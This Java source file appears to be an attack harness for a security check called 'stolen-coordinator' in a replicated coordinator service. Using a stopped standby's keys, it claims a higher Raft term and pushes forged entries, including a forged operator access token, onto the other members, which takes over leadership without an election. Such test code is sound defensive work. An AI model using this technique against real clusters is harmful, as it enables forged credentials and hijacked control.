package io.countersign.coordinator.internal.replication;

import io.countersign.client.internal.http.PinnedOrigin;
import io.countersign.coordinator.internal.token.ForgedToken;
import io.countersign.coordinator.journal.JournalFile;
import io.countersign.coordinator.journal.internal.OfflineActorSystem;
import io.countersign.deploy.config.Endpoint;
import io.countersign.deploy.config.NodeConfig;
import io.countersign.deploy.config.NodeConfigReader;
import io.countersign.deploy.config.NodeKeys;
import io.countersign.deploy.config.internal.Site;
import io.countersign.deploy.tls.PeerPolicy;
import io.countersign.deploy.tls.RingTls;
import io.countersign.protocol.evidence.Json;
import io.countersign.protocol.evidence.Ring;
import io.countersign.protocol.evidence.Role;
import java.io.IOException;
import java.net.URI;
import java.net.http.HttpClient;
import java.net.http.HttpRequest;
import java.net.http.HttpResponse;
import java.nio.charset.StandardCharsets;
import java.nio.file.Path;
import java.security.cert.CertificateEncodingException;
import java.time.Clock;
import java.time.Duration;
import java.util.ArrayList;
import java.util.Comparator;
import java.util.HashMap;
import java.util.List;
import java.util.Map;
import java.util.UUID;
import org.apache.ratis.proto.RaftProtos.AppendEntriesReplyProto;
import org.apache.ratis.proto.RaftProtos.AppendEntriesRequestProto;
import org.apache.ratis.proto.RaftProtos.LogEntryProto;
import org.apache.ratis.proto.RaftProtos.RaftGroupIdProto;
import org.apache.ratis.proto.RaftProtos.RaftRpcRequestProto;
import org.apache.ratis.proto.RaftProtos.StateMachineLogEntryProto;
import org.apache.ratis.proto.RaftProtos.TermIndexProto;
import org.apache.ratis.protocol.ClientId;
import org.apache.ratis.protocol.RaftGroupId;
import org.apache.ratis.thirdparty.com.google.protobuf.ByteString;

/**
 * Plays the thief of the check {@code stolen-coordinator}, with the files of a standby that is
 * stopped. Raft's members believe whoever claims a later term, so it takes over without an election
 * and commits entries of its own.
 *
 * <pre>
 * NODE_CONF forge TOKEN   gives the requester 'operator' this access token
 * NODE_CONF spoil         writes an event that cannot be read
 * </pre>
 */
public final class StolenCoordinator {
  private static final int TRIES = 240;
  private static final Duration ANSWER = Duration.ofSeconds(10);

  private final NodeKeys keys;
  private final MemberFolder.Identity self;
  private final Map<String, HttpClient> clients = new HashMap<>();

  private StolenCoordinator(NodeKeys keys, MemberFolder.Identity self) {
    this.keys = keys;
    this.self = self;
  }

  public static void main(String[] arguments)
      throws IOException, InterruptedException, CertificateEncodingException {
    NodeConfig config = NodeConfigReader.read(Path.of(arguments[0]));
    Path folder = ((NodeConfig.CoordinatorPart) config.part()).journal();
    try (NodeKeys keys = NodeKeys.open(config, Clock.systemUTC());
        OfflineActorSystem actors = new OfflineActorSystem();
        JournalFile journal = JournalFile.open(folder, Clock.systemUTC())) {
      ForgedToken forger = new ForgedToken(journal.frames(), actors.get());
      boolean spoils = arguments[1].equals("spoil");
      byte[] frame =
          spoils
              ? forger.unreadable()
              : forger.of(keys.ring().party("operator").orElseThrow(), arguments[2]);
      new StolenCoordinator(keys, new MemberFolder(folder).identity().orElseThrow())
          .takeOver(frame);
      journal.frames().appendNew(List.of(frame));
    }
    System.exit(0);
  }

  private void takeOver(byte[] frame) throws IOException, InterruptedException {
    List<MemberStatus> members = awaitServing();
    MemberStatus standby = members.get(0);
    MemberStatus serving = members.get(1);
    long term = serving.term() + 1;
    List<LogPiece> pieces = LogPiece.split(term, Change.encode(List.of(new Change.Append(frame))));
    // With the standby following the thief, the serving coordinator can commit nothing more.
    long index = append(standby, AppendEntriesRequestProto.newBuilder().setLeaderTerm(term)) - 1;
    var entries =
        AppendEntriesRequestProto.newBuilder()
            .setLeaderTerm(term)
            .setPreviousLog(TermIndexProto.newBuilder().setTerm(serving.term()).setIndex(index));
    for (LogPiece piece : pieces) {
      entries.addEntries(
          LogEntryProto.newBuilder()
              .setTerm(term)
              .setIndex(++index)
              .setStateMachineLogEntry(
                  StateMachineLogEntryProto.newBuilder()
                      .setClientId(ClientId.randomId().toByteString())
                      .setLogData(piece.encode())));
    }
    var commit =
        AppendEntriesRequestProto.newBuilder()
            .setLeaderTerm(term)
            .setPreviousLog(TermIndexProto.newBuilder().setTerm(term).setIndex(index))
            .setLeaderCommit(index);
    append(standby, entries);
    try {
      append(serving, entries);
      append(serving, commit);
    } catch (IOException deposed) {
      // It restarts, and then gets the entries from the standby.
    }
    append(standby, commit);
  }

  /** Returns the statuses of the two other coordinators, that of the serving one last. */
  private List<MemberStatus> awaitServing() throws IOException, InterruptedException {
    byte[] own = Json.write(new MemberStatus.Builder(MemberStatus.Stage.EMPTY, 0, 0, 0).build());
    for (int tries = 0; tries < TRIES; tries++) {
      List<MemberStatus> members = new ArrayList<>();
      List<String> failures = new ArrayList<>();
      for (Ring.Party other : keys.ring().inForce(Role.COORDINATOR)) {
        if (!other.name().equals(MemberIds.coordinatorOf(self.id()))) {
          try {
            members.add(MemberStatus.read(other.name(), call(other.name(), PeerCall.STATUS, own)));
          } catch (IOException e) {
            failures.add(other.name() + ": " + e);
          }
        }
      }
      if (members.isEmpty()) {
        throw new IOException("no coordinator answers: " + failures);
      }
      members.sort(Comparator.comparing(MemberStatus::duty));
      if (failures.isEmpty() && members.get(1).duty() == MemberStatus.Duty.SERVING) {
        return members;
      }
      Thread.sleep(500);
    }
    throw new IOException("no coordinator serves");
  }

  /** Returns the index of the member's next entry. */
  private long append(MemberStatus to, AppendEntriesRequestProto.Builder request)
      throws IOException, InterruptedException {
    request.setServerRequest(
        RaftRpcRequestProto.newBuilder()
            .setRequestorId(ByteString.copyFromUtf8(self.id()))
            .setReplyId(ByteString.copyFromUtf8(to.id()))
            .setRaftGroupId(
                RaftGroupIdProto.newBuilder()
                    .setId(RaftGroupId.valueOf(UUID.fromString(to.group())).toByteString())));
    var reply =
        AppendEntriesReplyProto.parseFrom(
            call(MemberIds.coordinatorOf(to.id()), PeerCall.APPEND, request.build().toByteArray()));
    if (reply.getResult() != AppendEntriesReplyProto.AppendResult.SUCCESS) {
      throw new IOException(to.id() + " refuses the entries: " + reply);
    }
    return reply.getNextIndex();
  }

  private byte[] call(String coordinator, PeerCall call, byte[] body)
      throws IOException, InterruptedException {
    Endpoint api =
        Site.usualApi(Endpoint.parse(keys.ring().party(coordinator).orElseThrow().address()));
    HttpResponse<byte[]> answer =
        clients
            .computeIfAbsent(coordinator, this::connect)
            .send(
                HttpRequest.newBuilder(
                        URI.create(PinnedOrigin.routed("https://" + api) + call.path()))
                    .timeout(ANSWER)
                    .POST(HttpRequest.BodyPublishers.ofByteArray(body))
                    .build(),
                HttpResponse.BodyHandlers.ofByteArray());
    if (answer.statusCode() != 200) {
      throw new IOException(new String(answer.body(), StandardCharsets.UTF_8));
    }
    return answer.body();
  }

  private HttpClient connect(String coordinator) {
    RingTls tls =
        new RingTls(keys.tls(), keys.ring(), PeerPolicy.apiOf(coordinator), Clock.systemUTC());
    return HttpClient.newBuilder()
        .version(HttpClient.Version.HTTP_1_1)
        .proxy(HttpClient.Builder.NO_PROXY)
        .sslContext(tls.context())
        .sslParameters(tls.parameters())
        .build();
  }
}
